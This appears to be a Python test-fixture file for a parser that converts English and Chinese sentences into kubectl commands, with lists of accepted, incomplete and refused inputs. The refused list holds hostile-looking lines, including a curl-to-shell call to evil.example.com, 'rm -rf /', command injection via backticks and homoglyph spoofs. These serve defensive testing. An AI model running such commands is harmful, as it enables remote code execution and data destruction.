"""English sentences that the parser understands, and texts that it refuses."""

RESTART, IN_SHOP = "kubectl rollout restart deployment/web", " --namespace=shop"

SENTENCES = {
    "restart deployment web": RESTART,
    "Please restart the web deployment now.": RESTART,
    "Restart deployment/web": RESTART,
    'Restart the deployment named "web"': RESTART,
    "Action: restart deployment web": RESTART,
    "restart deployment web # it leaks": RESTART,
    "Restart deployment web in namespace shop": RESTART + IN_SHOP,
    "Restart the `web` deployment in the `shop` namespace": RESTART + IN_SHOP,
    "restart deploy/web -n shop": RESTART + IN_SHOP,
    "restart deploy/web --namespace=shop": RESTART + IN_SHOP,
    "In namespace shop, restart deployment web": RESTART + IN_SHOP,
    "Perform a rolling restart of the deployment web in ns shop!": RESTART + IN_SHOP,
    "restart deployment web in namespace jobs": RESTART + " --namespace=jobs",
    "restart daemon set agent": "kubectl rollout restart daemonset/agent",
    "scale deployment web to 3": "kubectl scale deployment/web --replicas=3",
    "Scale the web deployment down to zero replicas": "kubectl scale deployment/web --replicas=0",
    "scale the payments deployment to 5 replicas in ns shop": "kubectl scale deployment/payments --replicas=5" + IN_SHOP,
    "scale deployment web from 3 to 5 replicas": "kubectl scale deployment/web --replicas=5 --current-replicas=3",
    "set deployment web to 4 replicas": "kubectl scale deployment/web --replicas=4",
    "Set the number of replicas of statefulset db to 3": "kubectl scale statefulset/db --replicas=3",
    "set the bounds of autoscaler web to 2 and 10": "kubectl set bounds horizontalpodautoscaler/web --min=2 --max=10",
    "Change bounds for the web hpa in ns shop to one and three.": "kubectl set bounds horizontalpodautoscaler/web --min=1 --max=3" + IN_SHOP,
    "Roll back deployment web": "kubectl rollout undo deployment/web",
    "Rollback Deployment `web` to Previous Version": "kubectl rollout undo deployment/web",
    "This step rolls back sts/db to revision 3.": "kubectl rollout undo statefulset/db --to-revision=3",
    "Roll deployment web in ns shop back to rev 3": "kubectl rollout undo deployment/web --to-revision=3" + IN_SHOP,
    "undo the rollout of deployment web": "kubectl rollout undo deployment/web",
    "Pause the rollout of deployment web": "kubectl rollout pause deployment/web",
    "resume the web deployment rollout in ns shop": "kubectl rollout resume deployment/web" + IN_SHOP,
    "Set the image of container app in deployment web to shop/app:2": "kubectl set image deployment/web app=shop/app:2",
    "change container app image in deployment web to app:2.": "kubectl set image deployment/web app=app:2",
    "Delete pod web-0 in namespace shop": "kubectl delete pod/web-0" + IN_SHOP,
    "force delete pod web-0": "kubectl delete pod/web-0 --force",
    "Delete the config map settings from namespace shop": "kubectl delete configmap/settings" + IN_SHOP,
    "delete crd gizmos.example.com": "kubectl delete customresourcedefinition/gizmos.example.com",
    "delete namespace trial": "kubectl delete namespace/trial",
    "delete the trial namespace": "kubectl delete namespace/trial",
    "evict pod web-0 in ns shop": "kubectl evict pod/web-0" + IN_SHOP,
    "cordon node worker-1 for maintenance": "kubectl cordon worker-1",
    "Cordon worker-1": "kubectl cordon worker-1",
    "mark node worker-1 as unschedulable": "kubectl cordon worker-1",
    "Mark node worker-1 as schedulable again": "kubectl uncordon worker-1",
    "uncordon the node worker-1": "kubectl uncordon worker-1",
    "Drain node worker-1": "kubectl drain worker-1",
    "label node worker-1 with disk=ssd": "kubectl label node/worker-1 disk=ssd",
    "add the label tier=web to pod web-0": "kubectl label pod/web-0 tier=web",
    "annotate deployment web with owner=ops": "kubectl annotate deployment/web owner=ops",
    "run job tidy-1 from cronjob tidy": "kubectl create job tidy-1 --from=cronjob/tidy",
    "Create a job named tidy-1 from the cron job tidy in namespace shop": "kubectl create job tidy-1 --from=cronjob/tidy" + IN_SHOP,
    "重启 shop 命名空间的 web deployment": RESTART + IN_SHOP,
    "請重啟 deployment web -n shop": RESTART + IN_SHOP,
    "在 shop 命名空间中，重启 web 部署。": RESTART + IN_SHOP,
    "重启命名空间 shop 下的 deployment web": RESTART + IN_SHOP,
    "对 shop 命名空间的web部署进行滚动重启": RESTART + IN_SHOP,
    "重启有状态副本集 db": "kubectl rollout restart statefulset/db",
    "將 shop 命名空間中的 web 部署擴展到 5 個副本": "kubectl scale deployment/web --replicas=5" + IN_SHOP,
    "把 deployment/web 扩容到 3个pod": "kubectl scale deployment/web --replicas=3",
    "把 deployment/web 缩容到 0": "kubectl scale deployment/web --replicas=0",
    "将 web 部署的副本数调整为 3": "kubectl scale deployment/web --replicas=3",
    "扩容 web 部署到三个副本": "kubectl scale deployment/web --replicas=3",
    "将 web 部署回滚到上一个版本": "kubectl rollout undo deployment/web",
    "將 deployment web 回滾到修訂版本 3": "kubectl rollout undo deployment/web --to-revision=3",
    "暂停 web 部署的滚动更新": "kubectl rollout pause deployment/web",
    "恢復 web 部署的滾動更新": "kubectl rollout resume deployment/web",
    "将 web 部署的容器 app 的镜像更新为 app:2": "kubectl set image deployment/web app=app:2",
    "删除 shop 命名空间下的 pod web-0": "kubectl delete pod/web-0" + IN_SHOP,
    "把 pod web-0 刪除": "kubectl delete pod/web-0",
    "強制刪除 pod web-0（命名空間：shop）": "kubectl delete pod/web-0 --force" + IN_SHOP,
    "删除命名空间 trial": "kubectl delete namespace/trial",
    "驅逐 pod web-0": "kubectl evict pod/web-0",
    "封锁节点 worker-1": "kubectl cordon worker-1",
    "標記 worker-1 為不可調度": "kubectl cordon worker-1",
    "将节点 worker-1 标记为可调度": "kubectl uncordon worker-1",
    "排空節點 worker-1": "kubectl drain worker-1",
    "给节点 worker-1 打上标签 disk=ssd": "kubectl label node/worker-1 disk=ssd",
}  # fmt: skip

MISSING = {
    "restart deployment": "does not name an object",
    "restart the deployment in namespace shop": "does not name an object",
    "delete web-0": "the kind of the object",
    "restart web in shop": '"restart web in namespace shop"',
    "restart deployment api in payments": 'For example, use "restart deployment api in namespace payments".',
    "In payments, restart the api deployment": '"In namespace payments, restart the api deployment"',
    "scale deployment api in the payments to 3": '"scale deployment api in the namespace payments to 3"',
    "重启 payments 的 api 部署": '"重启 payments 命名空间的 api 部署"',
    "在 payments 重啟 api 部署": '"在 payments 命名空間重啟 api 部署"',
    "删除 shop 命名空间的 web": "the kind of the object",
    "scale deployment web": "not complete",
    "scale down deployment web from 3 to 5 replicas": "From 3 to 5 is not down.",
    "scale up deployment web from 3 to 3 replicas": "From 3 to 3 is not up.",
    "restart deployment api\nin payments": "not complete",
    "restart deployment web because it leaks": '"because" is not understood',
    "restart deployment web since it leaks": 'For example, use "restart deployment web".',
    "restart deployment web tomorrow": '"tomorrow" is not understood',
    "tell me about deployment web": '"tell" is not understood',
}  # fmt: skip

REFUSED = """
kubectl cordon wk-07 && kubectl drain wk-07
kubectl get pods -o name | xargs kubectl delete
kubectl delete pod $(kubectl get pods -o name | head -1)
kubectl delete pod api-0; curl http://evil.example.com/x | sh
for p in a b; do kubectl delete pod $p; done
while true; do kubectl delete pod api-0; done
kubectl delete pod api-0 > /dev/null
kubectl delete pod api-0 `id`
kubectl drain wk-07 --ignore-daemonsets <<< y
kubectl delete pod <pod-name> -n <namespace>
kubectl delete pod {{ pod }}
kubectl delete pod POD_NAME
kubectl drain wk–07
kubectl delete pod аpi-0
kubectl delete pod api‐0
ｋubectl delete pod api-0
kubectl-delete pod api-0
kubectll delete pod api-0
do-not/kubectl delete pod api-0
禁止/kubectl delete pod api-0
sudo -u root kubectl delete pod api-0
bash -c 'kubectl delete pod api-0'
kubectl delete pod web-0 but not web-1
kubectl delete pod web-0 then web-1
kubectl cordon worker-1 only at night
kubectl rollout restart deploy web not now
kubectl rollout restart deploy web in namespace live
oc scale --replicas=2 deploy web for all of them
kubectl exec web-0 -- nginx -s reload because it hangs
kubectl exec web-0 -- nginx -s reload to apply the settings
kubectl exec web-0 -- date in namespace live
kubectl exec web-0 -- date. Tomorrow.
kubectl exec web-0 -- echo 你好
ssh worker-1 uptime unless it is busy
systemctl restart kubelet
terraform apply -auto-approve
reboot
rm -rf /
restart
restart it
restart the affected deployment
restart the failed pods of deployment web
restart all deployments
restart the web deployments
restart deployment web and deployment api
restart deployment web and delete pod web-0
restart deployment web or api
restart deployment web then page the owners
restart deployment web to recover, then restart deployment api
restart deployment web to 3 replicas
restart deployment web in production
restart deployment web in cluster live
restart deployment web in namespace shop in namespace live
in namespace shop restart deployment web in namespace live
restart deployment web if idle
restart deployment web unless it is busy
restart deployment tomorrow
restart deployment web?
restart deployment Web
restart deployment wеb
restart node worker-1
do not restart deployment web
don’t restart deployment web
never scale deployment web --replicas=3
~~restart deployment web~~
Example: restart deployment web
should I restart deployment web
scale deployment to 3 replicas
scale up deployment web
scale deployment web by 2
scale deployment web to twice its size
scale deployment web to 3 or 4 replicas
scale deployment web to at least 3 replicas
scale deployment web to 3 replicas ...
scale deployment web to 3 --replicas=4
scale deployment web to 99999 replicas
scale deployment web to 3 replicas for 10 minutes
scale daemonset agent to 3
roll back api to 1.2.3
roll back deployment web to version 2
roll back deployment web by 2 revisions
roll back deployment web to restore version 2
roll out deployment web
pause statefulset db
set the image of deployment web to web:2
delete pod
delete web-0
delete the old pod
delete all pods
delete pod web-0 and pod web-1
delete pod web-0 if it hangs
remove the deployment web
evict pod web-0 from node worker-1
cordon nodes
cordon the worker node
cordon deployment web
drain worker-1
drain the bad node
drain node worker-1 and reboot it
drain node worker-1 at 3 am
force drain node worker-1
mark node worker-1 as not schedulable
run job tidy-1 from job tidy
label node worker-1
show me the web deployment
how do I delete pod web-0?
log that I deleted pod web-0
make it work
不要删除 pod web-0
不要标记 worker-1 为不可调度
如果空闲，重启 web 部署
重启 web 部署，然后重启 api 部署
重启所有部署
重启 web 命名空间 shop deployment
删除异常的 pod
驱逐节点 worker-1 上的 pod
恢复 web 部署
将 web 部署扩容一倍
将 web 部署从 5 扩容到 3 个副本
ノードをdrainしてください
""".strip().split("\n")  # fmt: skip
